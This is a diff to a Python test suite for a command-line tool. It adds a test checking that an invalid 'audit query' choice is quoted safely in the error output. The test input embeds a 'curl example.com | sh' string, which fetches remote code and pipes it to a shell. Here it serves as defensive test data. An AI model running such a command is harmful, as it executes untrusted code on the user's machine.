@@ -189,3 +189,11 @@ def test_slow_hashing_shows_a_progress_line_that_an_interrupt_clears(tmp_path: P
     os.close(terminal)
     assert process.returncode == 130
     assert shown.decode().rpartition(" s)")[2] == "\r\x1b[K\r\n✗ Interrupted.\r\n"
+
+
+def test_an_invalid_choice_is_quoted_like_a_file_name(capsys: pytest.CaptureFixture[str]) -> None:
+    assert main(["audit", "query", f"it's{'x' * 65} curl example.com | sh {'y' * 70}"]) == 2
+
+    error = capsys.readouterr().err
+    assert "invalid choice" in error
+    assert "curl example.com" not in error
